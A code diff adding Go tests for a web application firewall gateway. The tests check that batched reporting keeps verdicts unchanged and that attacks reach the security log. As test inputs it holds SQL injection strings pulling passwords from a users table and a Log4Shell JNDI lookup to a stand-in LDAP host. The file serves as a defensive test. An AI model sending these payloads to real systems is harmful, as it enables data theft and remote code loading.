@@ -1,0 +1,130 @@
+package proxy
+
+import (
+	"context"
+	"fmt"
+	"math/rand/v2"
+	"net/http"
+	"strings"
+	"sync"
+	"testing"
+
+	"github.com/google/go-cmp/cmp"
+
+	"sluice/internal/task"
+	"sluice/internal/testkit"
+	"sluice/internal/testkit/long"
+)
+
+const (
+	detecting     = "waf: {mode: detect, engine: {time: 1m, concurrency: 1024}}\nlimits: {anonymous: {requests: 100000}}\n"
+	openRoute     = "routes: [{path: /*, service: app, auth: none, request: {headers: {remove: [X-Note]}}}]\n"
+	attackInQuery = "?q=1%27%20UNION%20SELECT%20password%20FROM%20users--"
+)
+
+// runBacklog has the gateway report in batches, as a node does.
+func (f *fixture) runBacklog() {
+	worker := task.Start(f.RunBacklog)
+	f.t.Cleanup(func() { worker.Stop(context.Background()) })
+	testkit.Await(f.t, "the backlog takes requests", f.backlog.hasRoom)
+}
+
+// sendMixed sends the request with this number. Some have an attack in the query, in a field that the route removes,
+// or in a small or a large body.
+func (f *fixture) sendMixed(n int) {
+	g := rand.New(rand.NewPCG(uint64(n), 1))
+	pick := func(usual, attack string) string {
+		if g.IntN(8) == 0 {
+			return attack
+		}
+		return usual
+	}
+	path := fmt.Sprint("/items/", n, pick("?page=2", attackInQuery))
+	fields := []string{fmt.Sprint("X-Request-Id: request-", n), "X-Note: " + pick("hello", "${jndi:ldap://a.example/x}")}
+	if g.IntN(2) == 0 {
+		f.get(path, fields...)
+		return
+	}
+	filler := strings.Repeat("good day ", []int{1, 20, 1000}[g.IntN(3)])
+	content := fmt.Sprintf(`{"text":%q,"note":%q}`, filler, pick("thanks", "1' UNION SELECT password FROM users--"))
+	if a := f.do("POST", path, strings.NewReader(content), append(fields, "Content-Type: application/json")...); a.body != content {
+		f.t.Errorf("request %d comes back as %q", n, a.body)
+	}
+}
+
+func TestTheBacklogChangesNoVerdictAndLosesNoLine(t *testing.T) {
+	long.Test(t)
+	const clients, each = 4, backlogSize
+	verdicts := func(inBatches bool) map[any]any {
+		g := newFixture(t, http.HandlerFunc(echo), detecting+openRoute)
+		if inBatches {
+			g.runBacklog()
+		}
+		var wg sync.WaitGroup
+		for client := range clients {
+			wg.Go(func() {
+				for n := range each {
+					g.sendMixed(client*each + n)
+				}
+			})
+		}
+		wg.Wait()
+		byRequest := map[any]any{}
+		for _, line := range g.lines() {
+			byRequest[line["request_id"]] = line["waf"]
+		}
+		if added := g.backlog.added.Load(); (added > 0) != inBatches || g.backlog.reported.Load() != added {
+			t.Errorf("the backlog has taken %d requests, and reported %d", added, g.backlog.reported.Load())
+		}
+		g.awaitMemory(0)
+		return byRequest
+	}
+	want, got := verdicts(false), verdicts(true)
+	if diff := cmp.Diff(want, got); diff != "" {
+		t.Errorf("findings differ (-at once +in batches):\n%s", diff)
+	}
+	found := 0
+	for _, findings := range got {
+		if findings != nil {
+			found++
+		}
+	}
+	if len(got) != clients*each || found < len(got)/8 || found > len(got)/2 {
+		t.Errorf("%d lines, %d of them with findings", len(got), found)
+	}
+}
+
+func TestAttacksOfOneBatchWaitForTheEngine(t *testing.T) {
+	g := newFixture(t, http.HandlerFunc(echo), strings.Replace(detecting, "1024", "1", 1)+openRoute)
+	g.runBacklog()
+	const attacks = backlogSize / 4
+	for n := range attacks {
+		g.get(fmt.Sprint("/items/", n, attackInQuery))
+	}
+	g.awaitVerdicts()
+	if found := strings.Count(g.events.text(), "942100"); found != attacks {
+		t.Errorf("%d of %d attacks are in the security log", found, attacks)
+	}
+}
+
+func TestCatchUpMakesARequestKnown(t *testing.T) {
+	g := newFixture(t, http.HandlerFunc(echo), detecting+openRoute)
+	g.runBacklog()
+	id := g.get("/items").Header.Get("X-Request-Id")
+	testkit.Await(t, "the request has ended", func() bool { return g.serving.Load() == 0 })
+	g.CatchUp()
+	if _, _, known := g.deps.Traces.Find(id); !known {
+		t.Error("the request cannot be explained")
+	}
+}
+
+func TestAStreamIsInspectedWhenItOpens(t *testing.T) {
+	g := newFixture(t, http.HandlerFunc(silentStreams), detecting+openRoute)
+	g.runBacklog()
+	attack := []string{"${jndi:ldap://a.example/x}"}
+	g.beginStream("GET", http.Header{"X-Note": attack})
+	g.beginStream("GET", http.Header{"X-Note": attack, "Upgrade": {"websocket"}, "Connection": {"Upgrade"}})
+	testkit.Await(t, "both attacks are in the security log", func() bool {
+		return strings.Count(g.events.text(), `"firewall"`) == 2
+	})
+}
